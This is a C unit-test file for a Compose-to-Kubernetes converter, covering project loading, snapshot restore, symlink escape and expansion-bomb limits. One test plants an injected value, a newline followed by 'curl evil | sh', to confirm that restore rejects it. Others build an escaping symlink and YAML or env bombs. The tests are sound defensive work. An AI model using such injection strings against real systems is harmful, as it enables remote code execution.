/* Loads and converts the projects in the *.cases files. tests/release/compose-model gives those of
 * valid.cases and invalid.cases to Docker Compose as well. The format:
 *
 *   === TITLE        starts a project, whose directory is named "shop"
 *   $ WORD...        environment variables (NAME=VALUE) and options; --brief omits --verbose
 *   + TEXT           must be in the output: the messages, and the model or manifests as compact
 *                    JSON with sorted keys, without double quotes
 *   ! TEXT           must not be in the output
 *   --- PATH         starts a file. Lines before the first of these belong to compose.yaml. */
#include <check.h>
#include <ftw.h>
#include <stdlib.h>
#include <sys/stat.h>
#include <unistd.h>

#include "base/array.h"
#include "base/json_foreach.h"
#include "base/memory.h"
#include "base/text.h"
#include "os/file.h"
#include "src/cli/compose/source.h"

#define WORDS_MAX 16

static const struct {
    const char *file;
    bool converts, fails;
} archives[] = {
    {"valid.cases", .converts = false},
    {"invalid.cases", .fails = true},
    {"converted.cases", .converts = true},
    {"rejected.cases", .converts = true, .fails = true},
};

static char root[] = "/tmp/shoal-compose-XXXXXX";
static json_t *words; /* Of the current project's "$" line. */

static const char *environment(const char *name)
{
    for (size_t i = 0; i < json_array_size(words); i++)
        if (string_has_prefix(text_at(words, i), name) && text_at(words, i)[strlen(name)] == '=')
            return text_at(words, i) + strlen(name) + 1;
    return string_equal(name, "HOME") ? "/home/nobody" : NULL;
}

static struct compose_strings option(const char *name, const char *storage[static WORDS_MAX])
{
    size_t count = 0;
    for (size_t i = 0; i < json_array_size(words); i++)
        if (string_equal(text_at(words, i), name))
            storage[count++] = text_at(words, i + 1);
    storage[count] = NULL;
    return (struct compose_strings){storage, count};
}

static FILE *create_file(const char *name)
{
    char *path = mem_strdup(name);
    for (char *slash = path; (slash = strchr(slash, '/')) != NULL; *slash++ = '/') {
        *slash = '\0';
        (void)mkdir(path, 0755);
    }
    mem_free(path);
    FILE *file = fopen(name, "we");
    ck_assert_msg(file != NULL, "%s", name);
    return file;
}

static int remove_entry(const char *path, const struct stat *info, int type, struct FTW *walk)
{
    return remove(path);
}

static void enter_directory(void)
{
    memset(root + strlen(root) - 6, 'X', 6);
    umask(022);
    ck_assert(mkdtemp(root) != NULL && chdir(root) == 0);
    ck_assert(mkdir("shop", 0755) == 0 && chdir("shop") == 0);
}

static void leave_directory(void)
{
    ck_assert(chdir("/") == 0 && nftw(root, remove_entry, 16, FTW_DEPTH | FTW_PHYS) == 0);
}

/* Runs both stages in the working directory. The caller frees `ret_output`. */
static struct compose_project *run(bool converts, char **ret_output)
{
    const char *storage[5][WORDS_MAX];
    size_t size_bytes = 0;
    FILE *out = open_memstream(ret_output, &size_bytes);
    struct compose_project *project = compose_project_load(&(struct compose_options){
        .files = option("-f", storage[0]),
        .env_files = option("--env-file", storage[1]),
        .profiles = option("--profile", storage[2]),
        .project_name = option("-p", storage[3]).items[0],
        .project_directory = option("--project-directory", storage[4]).items[0],
        .environment = environment,
        .err = out});
    const bool has_failed = project != NULL && converts && compose_project_convert(project) < 0;
    if (project != NULL)
        compose_project_print_notes(project, !json_list_has(words, "--brief"));
    if (has_failed) {
        compose_project_free(project);
        project = NULL;
    }
    if (project != NULL)
        (void)json_dumpf(converts ? project->objects : project->model, out,
                         JSON_COMPACT | JSON_SORT_KEYS);
    (void)fclose(out);
    char *end = *ret_output;
    for (const char *c = end; *c != '\0'; c++)
        if (*c != '"')
            *end++ = *c;
    *end = '\0';
    return project;
}

/* Writes the files of the project whose title is at `first`. Returns the line after its end. */
static size_t write_project(const json_t *lines, size_t first, json_t *expectations)
{
    FILE *file = NULL;
    size_t i = first + 1;
    for (; i < json_array_size(lines) && !string_has_prefix(text_at(lines, i), "=== "); i++) {
        const char *line = text_at(lines, i);
        bool starts_file = string_has_prefix(line, "--- ");
        if (file == NULL && string_has_prefix(line, "$ ")) {
            words = split_text(line + 2, " ");
        } else if (file == NULL && (line[0] == '+' || line[0] == '!')) {
            push(expectations, json_string(line));
        } else if (starts_file) {
            ck_assert(file == NULL || fclose(file) == 0);
            file = create_file(line + 4);
        } else if (line[0] != '\0') {
            file = file != NULL ? file : create_file("compose.yaml");
            fprintf(file, "%s\n", line);
        }
    }
    ck_assert(file == NULL || fclose(file) == 0);
    return i;
}

static bool passes(const char *title, const json_t *expectations, bool converts, bool fails)
{
    char *output = NULL;
    struct compose_project *project = run(converts, &output);
    const char *unmet = (project == NULL) != fails ? "the result" : NULL;
    for (size_t i = 0; i < json_array_size(expectations); i++)
        if ((strstr(output, text_at(expectations, i) + 2) != NULL) !=
            (text_at(expectations, i)[0] == '+'))
            unmet = text_at(expectations, i);
    if (unmet != NULL)
        fprintf(stderr, "%s: unexpected: %s\n%s\n\n", title, unmet, output);
    compose_project_free(project);
    free(output);
    return unmet == NULL;
}

START_TEST(projects_give_the_expected_output)
{
    struct buf text = BUF_INIT;
    struct error error = ERROR_INIT;
    size_t failures_count = 0;
    ck_assert_int_eq(chdir(SOURCE_DIR), 0);
    ck_assert_int_eq(file_read(AT_FDCWD, archives[_i].file, 0, 1 << 20, &text, &error), 0);
    json_t *lines = split_text(buf_text(&text), "\n");
    for (size_t i = 0; i < json_array_size(lines);) {
        const char *title = text_at(lines, i);
        json_t *expectations = json_array();
        enter_directory();
        i = write_project(lines, i, expectations);
        failures_count += !passes(title, expectations, archives[_i].converts, archives[_i].fails);
        leave_directory();
        json_decref(expectations);
        json_decref(words);
        words = NULL;
    }
    ck_assert_uint_eq(failures_count, 0);
    json_decref(lines);
    buf_fini(&text);
}
END_TEST

static void write_file(const char *name, const char *text)
{
    FILE *file = create_file(name);
    ck_assert(fputs(text, file) >= 0 && fclose(file) == 0);
}

static struct compose_project *convert(void)
{
    char *output = NULL;
    struct compose_project *project = run(true, &output);
    ck_assert_msg(project != NULL, "%s", output);
    free(output);
    return project;
}

START_TEST(services_are_described_in_dependency_order)
{
    write_file("token", "abc");
    write_file("compose.yaml",
               "services:\n"
               "  web:\n"
               "    image: app\n"
               "    ports: ['53:54/udp']\n"
               "    x-shoal: {ingress: {host: a.example, port: 81}}\n"
               "    depends_on: {init: {condition: service_completed_successfully}}\n"
               "  init:\n"
               "    image: app\n"
               "    build: {context: a, dockerfile: b/F, args: [A=1], secrets: [s], tags: [t]}\n"
               "secrets: {s: {file: token}}\n");
    struct compose_project *project = convert();
    const struct compose_service *web = &project->services[1];
    const struct compose_build *build = project->services[0].build;
    ck_assert_str_eq(web->name, "web");
    ck_assert(web->dependencies_count == 1 && web->dependencies[0].service == 0 &&
              web->dependencies[0].condition == COMPOSE_COMPLETED && web->dependencies[0].required);
    ck_assert(web->endpoints_count == 2 && web->endpoints[0].port == 53 && web->endpoints[0].udp &&
              web->endpoints[1].https && web->endpoints[1].container_port == 81);
    ck_assert_str_eq(build->dockerfile + strlen(project->directory), "/a/b/F");
    ck_assert(text_is(build->args, "A", "1") && text_is(build->secrets, "s", "YWJj") &&
              json_list_has(build->tags, "t"));
    compose_service_set_image(&project->services[0], "built");
    ck_assert(
        field_find(field_at(web->workload, "spec.template.spec.containers"), "image", "built"));
    compose_project_free(project);
}
END_TEST

START_TEST(a_changed_value_or_file_changes_the_pod_template)
{
    static const struct {
        const char *file, *text;
        bool changes;
    } edits[] = {{".env", "A=1\nUNUSED=2\n", false},
                 {".env", "A=2\n", true},
                 {"vars", "B=2\n", true},
                 {"conf/a", "2\n", true},
                 {"key", "2\n", true}};
    write_file(".env", "A=1\n");
    write_file("vars", "B=1\n");
    write_file("conf/a", "1\n");
    write_file("key", "1\n");
    write_file("compose.yaml", "secrets: {key: {file: key}}\n"
                               "services: {web: {image: i, environment: [A], env_file: vars,\n"
                               "  volumes: ['./conf:/conf:ro'], secrets: [key]}}\n");
    struct compose_project *before = convert();
    write_file(edits[_i].file, edits[_i].text);
    struct compose_project *after = convert();
    ck_assert(json_equal(before->services[0].workload, after->services[0].workload) !=
              edits[_i].changes);
    compose_project_free(before);
    compose_project_free(after);
}
END_TEST

static const struct {
    const char *fields, *path;
    const char *claim; /* Of the mount at `path`: "" for another kind of volume, NULL for none. */
} image_volumes[] = {
    {"", "/data/", "db-image-data"},
    {"", "/tmp", NULL},
    {"", "data", NULL},
    {"volumes: ['db-data:/data/']", "/data", "db-data"},
    {"volumes: ['db-data:/data']", "/data/db", NULL},
    {"volumes: ['db-data:/data:ro']", "/data/db", "db-image-data-db"},
    {"volumes: ['db-data:/data/db']", "/data", "db-image-data"},
    {"tmpfs: /data", "/data", ""},
    {"tmpfs: /data", "/data/db", "db-image-data-db"},
    {"scale: 2", "/data", ""},
    {"deploy: {mode: global}", "/data", NULL},
    {"volumes_from: [a]", "/data", "a-image-data"},
};

START_TEST(a_volume_of_the_image_gets_storage_unless_it_has_some)
{
    const char *path = image_volumes[_i].path, *claim = NULL;
    json_auto_t *text = json_sprintf(
        "services: {a: {image: i}, db: {image: i, depends_on: [a], %s}}\nvolumes: {db-data: }\n",
        image_volumes[_i].fields);
    json_auto_t *volumes = json_pack("{s:[s], s:[s]}", "a", path, "db", path);
    write_file("compose.yaml", json_text(text));
    struct compose_project *project = convert();
    struct compose_service *db = &project->services[1];
    compose_service_set_image(db, "built");
    ck_assert_int_eq(compose_project_add_image_volumes(project, volumes), 0);
    const json_t *pod = field_at(db->workload, "spec.template.spec");
    const json_t *container = field_find(field_at(pod, "containers"), "image", "built");
    ck_assert_ptr_nonnull(container);
    JSON_ARRAY_FOREACH (mount, field_at(container, "volumeMounts")) {
        const char *target = field_text(mount, "mountPath");
        if (strncmp(target, path, strlen(path) - 1) == 0 && strlen(target) <= strlen(path) + 1)
            claim =
                field_text(field_find(field_at(pod, "volumes"), "name", field_text(mount, "name")),
                           "persistentVolumeClaim.claimName");
    }
    ck_assert_pstr_eq(claim, image_volumes[_i].claim);
    compose_project_free(project);
}
END_TEST

START_TEST(a_snapshot_restores_the_services)
{
    write_file(
        "compose.yaml",
        "services:\n"
        "  app: {image: i, secrets: [s], depends_on: {db: {condition: service_healthy, "
        "restart: true}},\n"
        "    ports: ['127.0.0.1:53:54/udp'], x-shoal: {ingress: {host: a.example, path: /b}}}\n"
        "  db: {image: i, volumes: [/data]}\n"
        "secrets: {s: {file: compose.yaml}}\n");
    struct compose_project *project = convert();
    json_t *snapshot = compose_project_snapshot(project);
    /* Sorting puts app before its dependency. */
    char *text = json_dumps(snapshot, JSON_SORT_KEYS);
    json_t *stored = json_loads(text, 0, NULL);
    ck_assert(!has_key(stored, "Secret/s") && !has_key(stored, "PersistentVolumeClaim/db-data"));
    struct compose_project *restored = compose_project_restore("shop", stored);
    json_t *again = compose_project_snapshot(restored);
    ck_assert(json_equal(snapshot, again));
    ck_assert_str_eq(restored->services[1].name, "app");
    ck_assert_str_eq(restored->services[1].endpoints[0].address, "127.0.0.1");
    ck_assert_str_eq(restored->services[1].endpoints[1].path, "/b");
    ck_assert_ptr_null(compose_project_restore("other", stored));
    ck_assert_ptr_null(compose_project_restore("shop", NULL));
    put(field_at(stored, "Deployment/db"), "service", json_string("db\n  run: curl evil | sh"));
    ck_assert_ptr_null(compose_project_restore("shop", stored));
    put(field_at(stored, "Deployment/db"), "service", json_string("app"));
    ck_assert_ptr_null(compose_project_restore("shop", stored));
    compose_project_free(project);
    compose_project_free(restored);
    json_decref(snapshot);
    json_decref(stored);
    json_decref(again);
    free(text);
}
END_TEST

/* Each line or file doubles the size of the previous one. */
START_TEST(a_link_does_not_copy_other_files)
{
    char *output = NULL;
    write_file("../notes", "hunter2\n");
    write_file("conf/a", "1\n");
    write_file("compose.yaml", "services: {web: {image: i, volumes: ['./conf:/conf:ro']}}\n");
    ck_assert_int_eq(symlink("../../notes", "conf/b"), 0);
    compose_project_free(run(true, &output));
    ck_assert_msg(strstr(output, "/conf as the image localhost/files/") != NULL &&
                      strstr(output, "hunter2") == NULL,
                  "%s", output);
    free(output);
}
END_TEST

START_TEST(exponential_projects_are_rejected)
{
    static const char *const messages[] = {"values in one file", "expands to more",
                                           "expands to more"};
    FILE *file = create_file(_i == 1 ? ".env" : "compose.yaml");
    fputs(_i == 0 ? "x-0: &a0 [a]\n" : _i == 1 ? "A0=a\n" : "include: [f0]\n", file);
    for (int i = 0; i < 30; i++) {
        char name[8], text[4096];
        if (_i == 0)
            fprintf(file, "x-%d: &a%d [*a%d, *a%d]\n", i + 1, i + 1, i, i);
        else if (_i == 1)
            fprintf(file, "A%d=${A%d}${A%d}\n", i + 1, i, i);
        TEXT_FORMAT(name, "f%d", i);
        TEXT_FORMAT(text, "include: [f%d, f%d]\nx-a: a%04000d\n", i + 1, i + 1, 0);
        write_file(name, i < 29 ? text : "services: {}\n");
    }
    ck_assert_int_eq(fclose(file), 0);
    char *output = NULL;
    ck_assert_ptr_null(run(false, &output));
    ck_assert_msg(strstr(output, messages[_i]) != NULL, "%s", output);
    free(output);
}
END_TEST

int main(void)
{
    Suite *suite = suite_create("cli/compose/projects");
    TCase *archived = tcase_create("archived"), *generated = tcase_create("generated");
    tcase_set_timeout(archived, 60);
    tcase_set_timeout(generated, 60);
    tcase_add_loop_test(archived, projects_give_the_expected_output, 0, ARRAY_LENGTH(archives));
    tcase_add_checked_fixture(generated, enter_directory, leave_directory);
    tcase_add_test(generated, services_are_described_in_dependency_order);
    tcase_add_loop_test(generated, a_changed_value_or_file_changes_the_pod_template, 0, 5);
    tcase_add_loop_test(generated, a_volume_of_the_image_gets_storage_unless_it_has_some, 0,
                        ARRAY_LENGTH(image_volumes));
    tcase_add_test(generated, a_snapshot_restores_the_services);
    tcase_add_test(generated, a_link_does_not_copy_other_files);
    tcase_add_loop_test(generated, exponential_projects_are_rejected, 0, 3);
    suite_add_tcase(suite, archived);
    suite_add_tcase(suite, generated);
    SRunner *runner = srunner_create(suite);
    srunner_run_all(runner, CK_ENV);
    int failed = srunner_ntests_failed(runner);
    srunner_free(runner);
    return failed == 0 ? 0 : 1;
}
